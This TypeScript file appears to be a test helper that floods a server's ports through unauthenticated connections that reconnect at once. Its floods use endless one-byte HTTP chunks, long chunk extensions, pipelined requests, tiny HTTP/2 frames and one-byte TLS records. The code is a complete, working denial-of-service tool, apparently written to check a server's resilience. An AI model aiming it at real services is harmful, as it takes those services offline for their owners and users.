// Floods ports without a login until its parent disconnects. Usage: flood-process.ts KIND CONNECTIONS URL…
import { createCipheriv, createHmac } from 'node:crypto'
import { once } from 'node:events'
import { connect, type Socket } from 'node:net'
import { Duplex, PassThrough, type Writable } from 'node:stream'
import { setImmediate as nextIteration } from 'node:timers/promises'
import { connect as connectTls } from 'node:tls'

interface Flood {
  readonly protocol?: 'h2'
  readonly start: string | Buffer
  /** Returns the bytes that follow. `round` counts from 0 on each connection. */
  readonly more: (round: number) => string | Buffer
  readonly hasTinyRecords?: boolean
}

const chunked = (line: string, headers = '', chunk = '1\r\n \r\n'): Flood => ({
  start: `${line} HTTP/1.1\r\nhost: 127.0.0.1\r\ncontent-type: application/json\r\ntransfer-encoding: chunked\r\n${headers}\r\n`,
  more: () => chunk.repeat(60_000 / chunk.length),
})

/** RFC 9113, section 4.1. */
function frame(type: number, flags: number, stream: number, payload = Buffer.alloc(0)): Buffer {
  const head = Buffer.from([0, payload.length >> 8, payload.length, type, flags, 0, 0, 0, 0])
  head.writeUInt32BE(stream, 5)
  return Buffer.concat([head, payload])
}

/** Literal fields without Huffman coding (RFC 7541, section 6.2.2). */
function headers(stream: number, method: string, path: string): Buffer {
  const fields = { ':method': method, ':scheme': 'https', ':authority': '127.0.0.1', ':path': path }
  const literal = (text: string) => String.fromCharCode(text.length) + text
  const block = Object.entries({ ...fields, 'content-type': 'application/json' })
    .map(([name, value]) => `\0${literal(name)}${literal(value)}`)
    .join('')
  return frame(1, method === 'GET' ? 5 : 4, stream, Buffer.from(block))
}

const preface = Buffer.concat([Buffer.from('PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n'), frame(4, 0, 0)])
const repeated = (count: number, each: (at: number) => Buffer) =>
  Buffer.concat(Array.from({ length: count }, (_, at) => each(at)))
const tinyFrames = repeated(6000, () => frame(0, 0, 1, Buffer.from(' ')))

const floods = {
  'one-byte chunks': chunked('POST /api/v2/login'),
  'chunks with a bogus token': chunked('POST /api/v2/experiments', 'authorization: Bearer bogus\r\n'),
  'chunks that the route ignores': chunked('GET /livez'),
  'chunks for the gateway': chunked('POST /gateway/v1/chat/completions', 'authorization: Bearer bogus\r\n'),
  'chunks with a bogus key': chunked('POST /v1/chat/completions', 'authorization: Bearer bogus\r\n'),
  'chunk extensions': chunked('POST /api/v2/login', '', `1;${'a'.repeat(9994)}\r\n \r\n`),
  'pipelined requests': {
    start: '',
    more: () => 'GET /api/v2/version HTTP/1.1\r\nhost: 127.0.0.1\r\n\r\n'.repeat(1000),
  },
  'one-byte HTTP/2 frames': {
    protocol: 'h2',
    start: Buffer.concat([preface, headers(1, 'POST', '/api/v2/login')]),
    more: () => tinyFrames,
  },
  'HTTP/2 requests': {
    protocol: 'h2',
    start: preface,
    more: (round) => repeated(200, (at) => headers(2 * (200 * round + at) + 1, 'GET', '/api/v2/version')),
  },
  // A server skips empty lines before a request, so no route ever sees these.
  'one-byte TLS records': { start: '', more: () => '\r\n'.repeat(500), hasTinyRecords: true },
} satisfies Record<string, Flood>
export type FloodKind = keyof typeof floods

/** Returns a function that encrypts each byte as a record of its own (RFC 8446, sections 5.2 and 7.3). */
function tinyRecords(secret: Buffer): (bytes: Buffer) => Buffer {
  const expand = (label: string, length: number) =>
    createHmac('sha256', secret)
      .update(Buffer.from([0, length, label.length + 6, ...Buffer.from(`tls13 ${label}`), 0, 1]))
      .digest()
      .subarray(0, length)
  const key = expand('key', 16)
  const iv = expand('iv', 12)
  const head = Buffer.from([23, 3, 3, 0, 18])
  let sequence = 0
  return (bytes) =>
    repeated(bytes.length, (at) => {
      const nonce = Buffer.from(iv)
      nonce.writeInt32BE(iv.readInt32BE(8) ^ sequence++, 8)
      const cipher = createCipheriv('aes-128-gcm', key, nonce).setAAD(head)
      const sealed = cipher.update(Buffer.from([bytes.readUInt8(at), 23]))
      return Buffer.concat([head, sealed, cipher.final(), cipher.getAuthTag()])
    })
}

async function send(flood: Flood, socket: Socket, isEncrypted: boolean): Promise<void> {
  let output: Writable = socket
  let encode = (bytes: Buffer) => bytes
  if (isEncrypted) {
    const writable = new PassThrough()
    writable.pipe(socket)
    const secure = connectTls({
      socket: flood.hasTinyRecords ? Duplex.from({ readable: socket, writable }) : socket,
      ALPNProtocols: [flood.protocol ?? 'http/1.1'],
      ciphers: 'TLS_AES_128_GCM_SHA256',
      rejectUnauthorized: false,
    })
    secure.on('error', () => socket.destroy()).resume()
    secure.on('keylog', (line) => {
      const [name, , secret = ''] = line.toString().trim().split(' ')
      if (flood.hasTinyRecords && name === 'CLIENT_TRAFFIC_SECRET_0')
        encode = tinyRecords(Buffer.from(secret, 'hex'))
    })
    await once(secure, 'secureConnect')
    await nextIteration()
    output = flood.hasTinyRecords ? writable : secure
  } else socket.resume()
  output.write(encode(Buffer.from(flood.start)))
  for (let round = 0; !socket.destroyed; round++) {
    await new Promise((resolve) => output.write(encode(Buffer.from(flood.more(round))), resolve))
    await nextIteration()
  }
}

function attack(flood: Flood, url: URL): void {
  const socket = connect(Number(url.port), url.hostname)
  // The server cuts connections off, and each is replaced at once.
  socket.on('error', () => undefined).once('close', () => attack(flood, url))
  socket.once(
    'connect',
    () => void send(flood, socket, url.protocol === 'https:').catch(() => socket.destroy()),
  )
}

const [kind, connections, ...urls] = process.argv.slice(2)
process.once('disconnect', () => process.exit())
for (const url of urls)
  for (let at = 0; at < Number(connections); at++) attack(floods[kind as FloodKind], new URL(url))
process.send?.('started')
